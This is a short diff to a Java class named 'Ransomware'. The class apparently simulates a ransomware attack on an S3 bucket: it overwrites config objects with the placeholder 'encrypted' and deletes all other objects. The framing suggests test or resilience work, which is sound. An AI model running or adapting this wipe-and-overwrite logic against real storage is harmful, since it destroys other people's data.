@@ -90,9 +90,9 @@ final class Ransomware {
         try (S3Client s3 = client(lines)) {
             List<String> files = list(s3, "office");
             leaveUpload(s3, "office");
-            for (int i = 0; i < files.size(); i++) {
-                String file = files.get(i);
-                if (i % 2 == 0 || file.endsWith("config")) {
+            for (String file : files) {
+                // The target refuses other bytes for a file that is named by its hash.
+                if (file.endsWith("config")) {
                     s3.putObject(put -> put.bucket("office").key(file), RequestBody.fromString("encrypted"));
                 } else {
                     s3.deleteObject(delete -> delete.bucket("office").key(file));
